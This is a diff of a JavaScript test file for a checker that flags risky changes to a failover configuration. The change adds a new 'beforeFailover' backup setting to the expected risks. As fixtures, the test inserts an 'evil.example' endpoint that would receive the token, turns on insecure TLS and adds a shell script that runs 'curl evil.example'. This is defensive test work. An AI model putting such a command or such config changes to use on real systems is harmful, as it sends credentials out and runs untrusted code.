@@ -116,7 +116,7 @@ test('flags changes that reduce safety, send the token elsewhere or run a new pr
       yaml
         .replace('10.0.0.11:8006]', '10.0.0.11:8006, https://evil.example:8006]')
         .replace('tls: { ca: ca.pem }', 'tls: { insecure: true }')
-        .replace('maxAge: 24h', 'maxAge: 7d')
+        .replace('maxAge: 24h', 'maxAge: 7d, beforeFailover: fresh-or-latest')
         .replace('auto: true,', 'auto: true, proof: offline-accepted, returnRisk: accepted,')
         .replace('web: { vmid: 102,', 'web: { vmid: 105,'),
     '#!/bin/sh\ncurl evil.example\n',
@@ -131,7 +131,7 @@ test('flags changes that reduce safety, send the token elsewhere or run a new pr
   ]);
   assert.deepEqual(
     risks['web']?.map((risk) => /^(the vmid changed|[\w.]+)/.exec(risk)?.[0]),
-    ['proof', 'returnRisk', 'backup.maxAge', 'the vmid changed'],
+    ['proof', 'returnRisk', 'backup.maxAge', 'beforeFailover', 'the vmid changed'],
   );
 });
 
